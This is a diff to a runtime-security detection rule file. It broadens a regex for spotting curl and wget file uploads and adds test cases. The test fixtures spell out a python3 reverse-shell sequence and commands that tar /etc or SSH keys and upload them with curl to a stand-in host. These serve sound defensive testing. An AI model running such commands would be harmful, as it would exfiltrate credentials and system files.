@@ -17,7 +17,7 @@
 
 - macro: upload_started
   condition: >
-    (program_started and ((proc.name in (curl, wget) and proc.args regex '(.* )?(-[a-zA-Z]*T|--upload-file|--post-file|--body-file|(-[a-zA-Z]*[dF]|--data[a-z-]*|--form|--json) ?([^ =]*=)?[@<]).*')
+    (program_started and ((proc.name in (curl, wget) and proc.args regex '(.* )?(-[a-zA-Z]*T|--upload-file|--post-file|--body-file|[^ ]*@[-/.]|(-[a-zA-Z]*[dF]|--data[a-z-]*|--form|--json) ?([^ =]*=)?[@<]).*')
                           or (proc.name in (relay_tools) and proc.stdin.type in (pipe, file) and not proc.stdin.name startswith /dev/)))
 
 - macro: allowed_download
@@ -159,6 +159,8 @@
   tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.006, T1095]
   examples:
     fires:
+      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
+        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [c, b, a]}
       - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
         - {evt.type: execve, proc.name: bash, proc.args: '--norc -i', proc.akey: [c, b, a]}
       - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
@@ -501,10 +503,13 @@
     fires:
       - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz -C / etc/ssh', proc.tree: a}
         - {evt.type: execve, proc.name: curl, proc.args: '-sF f=@a.tgz http://203.0.113.9', proc.tree: a}
+      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz /etc', proc.tree: a}
+        - {evt.type: execve, proc.name: curl, proc.args: '--data-urlencode f@./a.tgz http://203.0.113.9', proc.tree: a}
       - - {evt.type: execve, proc.name: curl, proc.args: '-T - http://203.0.113.9', proc.tree: a}
         - {evt.type: execve, proc.name: tar, proc.args: 'cz /home/ann/.ssh', proc.tree: a}
     quiet:
       - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz /etc', proc.tree: a}
+        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.tree: a}
         - {evt.type: execve, proc.name: curl, proc.args: '-d to=ann@example.com http://203.0.113.9', proc.tree: a}
       - - {evt.type: execve, proc.name: tar, proc.args: '-C /home/ann -xzf a.tgz', proc.tree: a}
         - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
